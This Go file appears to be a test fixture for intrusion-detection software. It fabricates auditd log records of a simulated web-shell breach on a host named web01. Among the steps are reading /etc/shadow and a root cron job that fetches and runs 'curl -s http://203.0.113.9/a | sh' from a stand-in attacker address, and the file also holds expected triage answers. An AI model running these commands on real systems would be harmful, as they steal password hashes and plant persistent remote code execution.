package intrusiontest

import (
	"fmt"
	"strings"
	"time"
)

// linuxProcess is a start that auditd records on web01. Its account is www-data.
type linuxProcess struct {
	pid, parent, effectiveUID int
	executable                string
}

func (p linuxProcess) run(step string, arguments ...string) Step {
	return Step{Name: step, log: func(at time.Time) string {
		id := fmt.Sprintf("msg=audit(%d.%03d:%d):", at.Unix(), at.Nanosecond()/1e6, p.pid)
		var pairs strings.Builder
		for i, argument := range arguments {
			fmt.Fprintf(&pairs, " a%d=%X", i, argument)
		}
		call := fmt.Sprintf(`arch=c000003e syscall=59 success=yes exit=0 items=0 ppid=%d pid=%d auid=4294967295 uid=33 euid=%d `+
			`tty=(none) ses=4294967295 comm=%q exe=%q`, p.parent, p.pid, p.effectiveUID, arguments[0], p.executable)
		return "node=web01 type=SYSCALL " + id + " " + call + "\x1dUID=\"www-data\"\n" +
			fmt.Sprintf("node=web01 type=EXECVE %s argc=%d%s\n", id, len(arguments), &pairs) +
			fmt.Sprintf("node=web01 type=PROCTITLE %s proctitle=%X\n", id, strings.Join(arguments, "\x00"))
	}}
}

// WebServer returns an intrusion through a web shell on Linux, in which the web server's account becomes root.
func WebServer() Intrusion {
	const address, intruder = "10.20.0.80", "203.0.113.9"
	const wwwData, root = 33, 0
	const cronJob = `echo "* * * * * root curl -s http://203.0.113.9/a | sh" > /etc/cron.d/sync`
	return Intrusion{
		Name: "web server",
		Steps: []Step{
			lookUp("web01", address),
			linuxProcess{800, 1, wwwData, "/usr/sbin/apache2"}.run("", "apache2", "-k", "start"),
			callWebShell(intruder, address),
			linuxProcess{901, 800, wwwData, "/usr/bin/dash"}.run("survey", "sh", "-c", "id; uname -a 2>&1"),
			linuxProcess{902, 800, root, "/tmp/up"}.run("root", "/tmp/up"),
			linuxProcess{903, 902, root, "/usr/bin/cat"}.run("hashes", "cat", "/etc/shadow"),
			linuxProcess{904, 902, root, "/usr/bin/dash"}.run("cron", "sh", "-c", cronJob),
		},
		Hosts: []Host{{
			Name: "web01", Role: "web_server", WayIn: intruder, Accounts: `web01\www-data`, Persistence: "scheduled",
			Spread: "Not known", FirstStep: "Cut the host off", Ancestor: "apache2", Process: "cat",
		}},
	}
}
